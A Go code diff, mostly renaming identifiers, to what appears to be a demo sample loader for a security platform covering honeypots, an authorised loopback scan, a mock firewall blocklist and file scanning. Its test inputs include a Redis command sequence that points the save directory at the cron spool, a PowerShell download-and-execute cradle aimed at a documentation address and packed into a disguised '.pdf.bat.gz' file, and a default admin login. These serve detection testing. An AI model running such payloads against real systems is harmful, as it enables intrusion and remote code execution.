@@ -32,8 +32,8 @@ import (
 	"fengsui/node/feature/website/websitemod"
 )
 
-// portals are three websites, of which one is down. They link to nothing, so a check follows nothing.
-func portals(w http.ResponseWriter, r *http.Request) {
+// servePortals are three websites, of which one is down. They link to nothing, so a check follows nothing.
+func servePortals(w http.ResponseWriter, r *http.Request) {
 	name, ok := map[string]string{"/": "广东省政务服务网", "/education": "广东省教育信息网"}[r.URL.Path]
 	w.Header().Set("Content-Type", "text/html; charset=utf-8")
 	switch {
@@ -47,12 +47,12 @@ func portals(w http.ResponseWriter, r *http.Request) {
 	}
 }
 
-func (x *samples) websites(ctx context.Context) error {
-	at, err := x.listen(http.HandlerFunc(portals))
+func (s *sampleLoader) websites(ctx context.Context) error {
+	at, err := s.listen(http.HandlerFunc(servePortals))
 	if err != nil {
 		return err
 	}
-	return websitemod.SaveWebsites(ctx, x.top.Client(),
+	return websitemod.SaveWebsites(ctx, s.top.Client(),
 		website.Entry{ID: "4400000001", Name: "省政务服务网", Unit: "政务服务中心", URL: "http://" + at + "/"},
 		website.Entry{ID: "4400000012", Name: "省教育信息网", Unit: "教育局", URL: "http://" + at + "/education"},
 		website.Entry{ID: "4400000035", Name: "省档案信息网", Unit: "档案馆", URL: "http://" + at + "/archives"},
@@ -60,34 +60,34 @@ func (x *samples) websites(ctx context.Context) error {
 }
 
 // scan is authorised for loopback, and ordered for the one port on which the demo has put a server for it.
-func (x *samples) scan(ctx context.Context) error {
-	at, err := x.listen(http.HandlerFunc(portals))
+func (s *sampleLoader) scan(ctx context.Context) error {
+	at, err := s.listen(http.HandlerFunc(servePortals))
 	if err != nil {
 		return err
 	}
 	host, port, _ := net.SplitHostPort(at) // it is the listener's own
-	c := x.top.Client()
+	c := s.top.Client()
 	if _, err := assetsmod.Authorise(ctx, c, scanpermit.Permit{
 		Reference: "资产探测授权书（演示）", GrantedBy: "唐雅琴", Targets: []string{host}, Purposes: []string{"inventory"}, Until: time.Now().AddDate(0, 0, 30),
 	}); err != nil {
 		return err
 	}
-	return failure(assetsmod.SaveScan(ctx, c, assets.Scan{Targets: []string{host}, Ports: asset.Ports(port)}))
+	return errorOnly(assetsmod.SaveScan(ctx, c, assets.Scan{Targets: []string{host}, Ports: asset.Ports(port)}))
 }
 
-func (x *samples) honeypots(ctx context.Context) error {
+func (s *sampleLoader) honeypots(ctx context.Context) error {
 	const login = "username=admin&password=admin123"
-	for _, h := range []struct{ name, service, said string }{
+	for _, h := range []struct{ name, service, payload string }{
 		{"运维管理平台", "web", fmt.Sprintf("POST /login HTTP/1.0\r\nContent-Length: %d\r\n\r\n%s", len(login), login)},
 		{"缓存服务器", "redis", "ping\r\nconfig get dir\r\nconfig set dir /var/spool/cron\r\nsave\r\n"},
 	} {
 		d := decoy.Decoy{Service: h.service, Listen: "127.0.0.1:0"}
 		d.ID = h.name
-		if err := decoymod.SetDecoy(ctx, x.top.Client(), d); err != nil {
+		if err := decoymod.SetDecoy(ctx, s.top.Client(), d); err != nil {
 			return err
 		}
 		if err := poll(ctx, func() (bool, error) {
-			all, err := decoymod.Decoys(ctx, x.top.Client())
+			all, err := decoymod.Decoys(ctx, s.top.Client())
 			if i := slices.IndexFunc(all, func(d decoy.Decoy) bool { return d.ID == h.name }); i >= 0 {
 				d = all[i]
 			}
@@ -98,29 +98,29 @@ func (x *samples) honeypots(ctx context.Context) error {
 		}); err != nil {
 			return err
 		}
-		if err := touch(ctx, d.State.Address, h.said); err != nil {
+		if err := sendToHoneypot(ctx, d.State.Address, h.payload); err != nil {
 			return fmt.Errorf("visit %s: %w", h.name, err)
 		}
 	}
 	return nil
 }
 
-// touch says something to a honeypot, and hears it out.
-func touch(ctx context.Context, address, said string) error {
+// sendToHoneypot says something to a honeypot, and hears it out.
+func sendToHoneypot(ctx context.Context, address, payload string) error {
 	conn, err := (&net.Dialer{}).DialTCP(ctx, "tcp", netip.AddrPort{}, netip.MustParseAddrPort(address))
 	if err != nil {
 		return err
 	}
 	defer func() { _ = conn.Close() }()
 	defer context.AfterFunc(ctx, func() { _ = conn.Close() })()
-	if _, err := io.WriteString(conn, said); err != nil {
+	if _, err := io.WriteString(conn, payload); err != nil {
 		return err
 	}
-	return errors.Join(conn.CloseWrite(), failure(io.Copy(io.Discard, conn)))
+	return errors.Join(conn.CloseWrite(), errorOnly(io.Copy(io.Discard, conn)))
 }
 
-// firewall is a device that keeps a list of addresses and filters nothing.
-func firewall() http.Handler {
+// fakeFirewall is a device that keeps a list of addresses and filters nothing.
+func fakeFirewall() http.Handler {
 	var listed sync.Map
 	mux := http.NewServeMux()
 	mux.HandleFunc("PUT /blocklist/{address}", func(_ http.ResponseWriter, r *http.Request) { listed.Store(r.PathValue("address"), true) })
@@ -142,24 +142,24 @@ acts:
     undo: [send: "DELETE /blocklist/${address}"]
 `
 
-func (x *samples) response(ctx context.Context) error {
-	at, err := x.listen(firewall())
+func (s *sampleLoader) response(ctx context.Context) error {
+	at, err := s.listen(fakeFirewall())
 	if err != nil {
 		return err
 	}
-	c, d := x.top.Client(), response.Device{Text: firewallProfile}
+	c, d := s.top.Client(), response.Device{Text: firewallProfile}
 	d.ID, d.Address = "边界防火墙", "http://"+at
 	if _, err := responsemod.SetLinkageDevice(ctx, c, d); err != nil {
 		return err
 	}
 	return errors.Join(
-		failure(responsemod.AskLinkage(ctx, c, response.Request{Act: "block", Target: "198.51.100.88", For: 24 * time.Hour, Reason: "批量利用政务网站漏洞，按橙色预警封禁"})),
-		failure(responsemod.AskLinkage(ctx, c, response.Request{Act: "block", Target: "198.51.100.230", For: 8 * time.Hour, Reason: "多次尝试通过 Redis 写入 SSH 公钥"})),
+		errorOnly(responsemod.AskLinkage(ctx, c, response.Request{Act: "block", Target: "198.51.100.88", For: 24 * time.Hour, Reason: "批量利用政务网站漏洞，按橙色预警封禁"})),
+		errorOnly(responsemod.AskLinkage(ctx, c, response.Request{Act: "block", Target: "198.51.100.230", For: 8 * time.Hour, Reason: "多次尝试通过 Redis 写入 SSH 公钥"})),
 	)
 }
 
 // files are judged, never run. The address in the second is one for documentation.
-func (x *samples) files(ctx context.Context) error {
+func (s *sampleLoader) files(ctx context.Context) error {
 	var wide []byte
 	for _, b := range []byte("IEX (New-Object Net.WebClient).DownloadString('http://192.0.2.1/a')") {
 		wide = append(wide, b, 0)
@@ -170,30 +170,30 @@ func (x *samples) files(ctx context.Context) error {
 	if err := errors.Join(err, z.Close()); err != nil {
 		return err
 	}
-	c := x.top.Client()
+	c := s.top.Client()
 	return errors.Join(
-		failure(filescanmod.JudgeSpecimen(ctx, c, filescanmod.SampleUpload{Name: "网站备份.sh", Content: []byte("#!/bin/sh\ntar czf /srv/backup.tgz /srv/www\n")})),
-		failure(filescanmod.JudgeSpecimen(ctx, c, filescanmod.SampleUpload{Name: "年终补贴通知.pdf.bat.gz", Content: packed.Bytes()})),
+		errorOnly(filescanmod.JudgeSpecimen(ctx, c, filescanmod.SampleUpload{Name: "网站备份.sh", Content: []byte("#!/bin/sh\ntar czf /srv/backup.tgz /srv/www\n")})),
+		errorOnly(filescanmod.JudgeSpecimen(ctx, c, filescanmod.SampleUpload{Name: "年终补贴通知.pdf.bat.gz", Content: packed.Bytes()})),
 	)
 }
 
 // business needs the syslog input that province adds.
-func (x *samples) business(ctx context.Context) error {
+func (s *sampleLoader) business(ctx context.Context) error {
 	const name = "benefits"
-	if _, err := x.top.Client().IssuePolicy(ctx, api.PolicyRequest{Kind: "business", Name: name, Body: []byte(day.Benefits)}); err != nil {
+	if _, err := s.top.Client().IssuePolicy(ctx, api.PolicyRequest{Kind: "business", Name: name, Body: []byte(day.Benefits)}); err != nil {
 		return err
 	}
-	if err := x.top.awaitPolicy(ctx, name); err != nil {
+	if err := s.top.awaitPolicy(ctx, name); err != nil {
 		return err
 	}
-	return x.top.syslog(ctx, provinceDay().Counter(time.Now()))
+	return s.top.sendSyslog(ctx, provinceDay().Counter(time.Now()))
 }
 
-func (x *samples) data(ctx context.Context) error {
+func (s *sampleLoader) data(ctx context.Context) error {
 	site := provinceDay()
 	source := datasec.Source{Kind: "api", Address: site.API().String()}
 	source.ID = "社保查询接口"
-	c := x.top.Client()
+	c := s.top.Client()
 	if err := datasecmod.SaveDataSource(ctx, c, source); err != nil {
 		return err
 	}
@@ -204,6 +204,6 @@ func (x *samples) data(ctx context.Context) error {
 			return found.Total > 0, err
 		}
 		replayed = time.Now()
-		return false, x.replay(ctx, x.top, "api", site.Calls(replayed).Pcap())
+		return false, s.replay(ctx, s.top, "api", site.Calls(replayed).Pcap())
 	})
 }
